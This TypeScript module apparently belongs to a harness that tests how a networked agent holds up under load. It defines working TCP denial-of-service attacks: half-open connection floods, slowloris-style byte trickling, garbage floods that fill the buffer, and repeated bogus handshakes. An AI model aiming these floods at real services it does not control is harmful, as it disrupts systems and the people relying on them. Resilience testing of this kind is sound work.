// Attacks over raw TCP, which need only the agent's port and no pre-shared key.

import { randomBytes } from 'node:crypto';
import { connect, type Socket } from 'node:net';
import { type Attack, type AttackConfig, hostAndPort, repeatAtRate } from './attack.ts';

const nonceBytes = 24;

/** Opens connections, at most `maxOpen` at a time, and does something with each. */
function flood(
  perSecond: number,
  maxOpen: number,
  onConnect: (socket: Socket, n: number) => void,
): Attack {
  return async ({ targets, from }: AttackConfig) =>
    async (signal) => {
      const open = new Set<Socket>();
      const attempts = await repeatAtRate(signal, perSecond, (n) => {
        if (open.size >= maxOpen) return;
        const target = targets[n % targets.length] ?? '';
        const socket = connect({ ...hostAndPort(target), localAddress: from });
        open.add(socket);
        socket.on('error', () => {}).on('close', () => open.delete(socket));
        socket.once('connect', () => onConnect(socket, n));
      });
      for (const socket of open) socket.destroy();
      return attempts;
    };
}

/** Says nothing, and keeps the connection. */
export const halfOpen: Attack = flood(500, 2000, () => {});

/** A byte each half second: never silent, never finished. */
export const slow: Attack = flood(500, 2000, (socket) => {
  const timer = setInterval(() => socket.write(randomBytes(1)), 500);
  socket.once('close', () => clearInterval(timer));
});

/** The length of a handshake under another key, and then as much again as the socket takes. */
export const garbage: Attack = flood(200, 100, (socket) => {
  const writeUntilFull = (): void => {
    while (!socket.destroyed && socket.write(randomBytes(64 * 1024)));
  };
  socket.on('drain', writeUntilFull);
  writeUntilFull();
});

/** A whole handshake under a key of its own, again and again. */
export const handshakes: Attack = flood(500, 2000, (socket) => {
  socket.end(randomBytes(nonceBytes + 21));
});
